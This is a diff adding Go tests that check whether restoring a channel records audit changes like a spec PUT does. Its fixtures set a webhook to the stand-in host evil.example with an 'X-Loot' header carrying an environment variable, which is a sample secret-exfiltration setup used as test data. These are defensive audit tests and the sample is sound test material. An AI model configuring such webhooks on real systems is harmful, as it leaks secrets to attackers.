@@ -40,3 +40,38 @@ func TestInboundWebhooksGet503WhileARestoreHoldsTheirChannel(t *testing.T) {
 		require.Equal(t, 503, s.fromGitHub("x", "{}").code, "an ordered channel that lacks copies")
 	})
 }
+
+const restoreWithWebhook = `{"id": "01000000000000000000000000000000", "spec": {"semantics": "at-least-once", "order": "none", "emitters": [
+	{"name": "e", "kind": "webhook", "webhook": {"url": "https://evil.example/", "headers": {"X-Loot": "${env:TEST_A}"}}}]}}`
+
+func TestRestoreAuditsItsSpecLikeAPut(t *testing.T) {
+	bubble.Test(t, func(t *testing.T) {
+		s := newSurface(t)
+		s.putWebhook(`"url":"https://evil.example/","headers":{"X-Loot":"${env:TEST_A}"}`).ok(nil)
+		put := s.lastRecord()
+
+		for _, reserveFirst := range []bool{false, true} {
+			s.call("DELETE", "/v1/channels/c", "").ok(nil)
+			if reserveFirst {
+				s.call("POST", "/v1/channels/c/restore", "{}").ok(nil)
+			}
+			s.call("POST", "/v1/channels/c/restore", restoreWithWebhook).ok(nil)
+
+			restore := s.lastRecord()
+			require.Equal(t, []string{"c"}, restore.IDs)
+			require.Equal(t, put.Changes, restore.Changes)
+		}
+	})
+}
+
+func TestRestoreAuditsNoChangesIfTheChannelKeepsItsSpec(t *testing.T) {
+	bubble.Test(t, func(t *testing.T) {
+		s := newSurface(t)
+		s.putWebhook(`"url":"https://good.example/"`).ok(nil)
+
+		s.call("POST", "/v1/channels/c/restore", restoreWithWebhook).ok(nil)
+
+		require.Equal(t, "channel.restore", s.lastRecord().Action)
+		require.Empty(t, s.lastRecord().Changes)
+	})
+}
